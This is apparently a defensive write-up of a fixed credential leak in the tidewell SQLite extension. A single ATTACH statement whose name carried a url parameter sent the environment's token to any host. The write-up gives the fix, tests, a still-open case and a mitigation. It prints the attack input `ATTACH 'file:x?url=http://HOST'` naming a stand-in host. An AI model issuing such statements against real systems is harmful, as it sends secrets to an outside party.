# One ATTACH sent the process's token to any host

## How it showed

On a read-only connection, `ATTACH 'file:x?url=http://HOST'` sent the token from the environment to that host, in plain
HTTP.

## The cause

The environment's token was paired with whatever `url` the name had.

## The fix

It is used only if each of the name's controllers is in `TIDEWELL_URL`, or is the default. The same holds for a `token_file`
that is the environment's file, by whatever path.

Still open: a name can pair any other token's file with any `url`. That is how a program reaches a second cluster, and SQLite
opens the file of an `ATTACH` exactly as it opens the program's own. Untrusted SQL therefore needs `SQLITE_LIMIT_ATTACHED` at 0,
as it does to keep it out of local files.

## The test

`tokens::the_environments_token_goes_only…` and `naming_the_environments_token_file…`, in `crates/tidewell/tests/sqlite`.
`a_statement_can_send_no_token_file…` shows the open case, and is expected to fail.

## What it cost

A program that has the URL only in the name, and the token only in the environment, is denied until it sets
`TIDEWELL_URL`, or gives `token_file` in place of `TIDEWELL_TOKEN_FILE`.

## Attempts to break it

An independent review got the environment's token by naming its file as `token_file`, which is now refused.
